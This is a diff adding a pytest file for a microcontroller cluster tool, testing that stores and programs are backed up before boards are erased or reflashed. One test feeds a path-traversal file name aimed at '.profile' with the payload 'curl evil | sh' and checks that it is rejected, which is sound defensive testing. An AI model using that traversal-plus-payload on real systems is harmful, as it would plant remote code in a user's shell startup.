@@ -1,0 +1,170 @@
+"""No store is erased without a copy, and the folder `saved` keeps its secrets."""
+
+from unittest.mock import Mock
+
+import pytest
+
+from raftnow.firmware.flash.ring_storage import SECTOR
+from raftnow.firmware.store.kvstore import set_command
+from raftnow.tools.admin import backup
+from raftnow.tools.flasher import BoardError
+from raftnow.tools.flasher.interfaces import Contents
+from raftnow.tools.flasher.saved import Archive
+from tests.rigs.fuzz.deployment.usb import SimulatedBootloader, journal_partition
+from tests.support.cli_deployment import CliDeployment
+
+WORK = b"print('the work of a weekend')"
+APP = b"""
+import asyncio
+async def main(cluster):
+    await cluster.set("motto", "permanent")
+    await cluster.set("fresh", 1, ttl=1000)
+    await cluster.set("online %d" % cluster.node.id, True, ephemeral=True)
+    async with cluster.lock("pump"):
+        await asyncio.Event().wait()
+"""
+
+
+def test_path_traversal_in_a_board_backup_is_rejected(tmp_path):
+    archive = Archive(tmp_path / "deep" / "cluster.toml")
+
+    with pytest.raises(BoardError, match="leads out of"):
+        archive.save("0123456789ab", {"/../../../.profile": b"curl evil | sh"})
+    assert [path.name for path in tmp_path.rglob("*") if path.is_file()] == [".gitignore"]
+
+
+def test_folder_is_private_and_ignored_by_git(tmp_path):
+    archive = Archive(tmp_path / "cluster.toml")
+
+    first, second = (archive.save("destroy", {"cluster.toml": b"secret"}) for _ in range(2))
+
+    assert first != second
+    assert archive.folder.stat().st_mode & 0o077 == 0
+    assert (archive.folder / ".gitignore").read_text() == "*\n"
+
+
+def test_folder_that_sudo_has_made_gets_advice(tmp_path, monkeypatch):
+    monkeypatch.setattr("raftnow.client.files.save", Mock(side_effect=PermissionError))
+    archive = Archive(tmp_path / "cluster.toml")
+    archive.folder.mkdir()
+
+    with pytest.raises(BoardError, match="sudo chown -R .*saved"):
+        archive.save("destroy", {"cluster.toml": b"secret"})
+
+
+@pytest.mark.costly
+class TestCopies:
+    @pytest.fixture
+    def deployment(self, tmp_path):
+        deployment = CliDeployment(tmp_path, app=APP)
+        deployment.world.run(3000)
+        return deployment
+
+    def test_copy_has_only_the_permanent_keys_and_the_newest_is_named(self, deployment, tmp_path):
+        hall, attic, *_ = deployment.boards
+        assert {"fresh", "online 1"} <= deployment.world.stores()[1].keys()
+        deployment.world.nodes[2].stop()
+        deployment.world.run(2000)
+        deployment.world.propose(deployment.world.leader(), set_command("late", 1))
+        deployment.world.run(1000)
+
+        output = deployment.run("cluster destroy --yes", usb=[hall, attic])
+
+        newer, older = (next(tmp_path.glob(f"saved/{b.mac}/*/store.json")) for b in (hall, attic))
+        assert backup.load(older).values == {"motto": "permanent"}
+        assert backup.load(newer).values == {"motto": "permanent", "late": 1}
+        assert (
+            f"Of the boards in this run, the newest copy of the erased store is {newer}." in output
+        )
+        assert "may be outdated or incomplete" in output
+        assert "only if no running cluster has the data" in output
+        assert "To get the data back, run 'raftnow flash --all" in output
+
+    @pytest.mark.parametrize(
+        ("command", "contents", "is_erased"),
+        [
+            ("cluster destroy", Contents.DAMAGED, True),
+            ("cluster destroy", Contents.OTHER, False),
+            ("cluster rebuild --ignore-others", Contents.OTHER, True),
+            ("flash", Contents.OTHER, True),
+        ],
+    )
+    def test_store_of_a_listed_board_that_does_not_boot_is_saved(
+        self, deployment, tmp_path, monkeypatch, command, contents, is_erased
+    ):
+        shed = deployment.boards[3]
+        deployment.host.usb.applications[shed.mac] = None
+        monkeypatch.setattr(SimulatedBootloader, "contents", lambda _: contents)
+        # The rest of the command is not needed, and takes most of its time.
+        monkeypatch.setattr(
+            SimulatedBootloader, "write", Mock(side_effect=BoardError("it is gone"))
+        )
+
+        code = 0 if "destroy" in command else 1
+        output = deployment.run(f"{command} --yes", usb=[shed], code=code)
+
+        (copy,) = tmp_path.glob(f"saved/{shed.mac}/*/store.json")
+        assert backup.load(copy).values == {"motto": "permanent"}
+        assert ("its copy of the store (saved first)" in output) == is_erased
+
+    @pytest.mark.parametrize(
+        ("command", "name"),
+        [
+            ("flash", "main.py"),
+            ("update", "boot.py"),
+            ("flash --app {app}", "app.py"),
+            ("cluster destroy", "main.py"),
+        ],
+    )
+    def test_own_program_on_a_node_is_replaced_only_after_a_yes_and_a_copy(
+        self, deployment, tmp_path, app_file, command, name
+    ):
+        shed = deployment.boards[3]
+        shed.files.put(name, WORK)
+        command = command.format(app=app_file("async def main(cluster): pass").as_posix())
+
+        deployment.run(command, "n", usb=[shed], code=1)
+        assert shed.files.open(name, "rb").read() == WORK
+        output = deployment.run(command, "y", usb=[shed])
+
+        (copy,) = tmp_path.glob(f"saved/{shed.mac}/*/{name}")
+        assert copy.read_bytes() == WORK
+        assert str(copy.parent) in output
+
+    @pytest.mark.parametrize("offset", [12, 40])  # in the sector's header, and in its first record
+    def test_journal_that_cannot_be_decoded_is_saved_as_it_is(self, deployment, tmp_path, offset):
+        partition = bytearray(journal_partition(deployment.boards[0]))
+        for start in range(0, len(partition), SECTOR):
+            partition[start + offset] ^= 0x55
+
+        text = Archive(deployment.file).save_journal("mac", "garden", bytes(partition))
+
+        assert "cannot be decoded" in text
+        assert next(tmp_path.glob("saved/mac/*/journal.bin")).read_bytes() == partition
+
+    @pytest.mark.parametrize("failure", ["reading", "saving"])
+    def test_board_whose_store_is_not_saved_is_left_and_keeps_the_file(
+        self, deployment, tmp_path, monkeypatch, failure
+    ):
+        def fail(*_):
+            raise BoardError("the flash cannot be read")
+
+        hall = deployment.boards[0]
+        if failure == "reading":
+            monkeypatch.setattr(SimulatedBootloader, "read", fail)
+        else:
+            (tmp_path / "saved").write_text("a file in the place of the folder")
+
+        output = deployment.run("cluster destroy --yes", usb=[hall], code=1)
+
+        assert f"esptool --port {hall.mac} erase-flash" in output
+        assert f"So {deployment.file} stays" in output
+        assert deployment.host.config_of(hall.mac)["cluster_id"] == deployment.cluster.cluster_id
+
+    def test_destroy_deletes_the_file_behind_a_link(self, deployment, tmp_path):
+        target = deployment.file.rename(tmp_path / "house.toml")
+        deployment.file.symlink_to(target)
+
+        deployment.run("cluster destroy --yes", usb=deployment.boards[:1])
+
+        assert not list(tmp_path.glob("*.toml"))
